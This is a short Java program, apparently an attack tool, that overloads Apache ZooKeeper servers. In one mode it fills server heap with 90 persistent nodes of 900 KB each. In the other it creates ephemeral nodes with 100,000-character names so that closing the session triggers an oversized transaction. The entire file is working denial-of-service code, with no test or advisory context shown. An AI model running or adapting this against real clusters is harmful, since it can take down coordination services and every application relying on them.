// Overload SERVERS heap|session: fills the servers' heap, or closes a session with 3 MB of ephemeral paths.
import org.apache.zookeeper.CreateMode;
import org.apache.zookeeper.ZooDefs.Ids;
import org.apache.zookeeper.ZooKeeper;

public class Overload {
  public static void main(String[] words) throws Exception {
    ZooKeeper client = new ZooKeeper(words[0], 30_000, event -> {});
    boolean fillsHeap = words[1].equals("heap");
    String parent = client.create("/" + words[1], new byte[0], Ids.OPEN_ACL_UNSAFE, CreateMode.PERSISTENT);
    for (int index = 0; index < (fillsHeap ? 90 : 30); index++) {
      if (fillsHeap) client.create(parent + "/" + index, new byte[900_000], Ids.OPEN_ACL_UNSAFE, CreateMode.PERSISTENT);
      else client.create(parent + "/" + index + "x".repeat(100_000), new byte[0], Ids.OPEN_ACL_UNSAFE, CreateMode.EPHEMERAL);
    }
    client.close();
  }
}
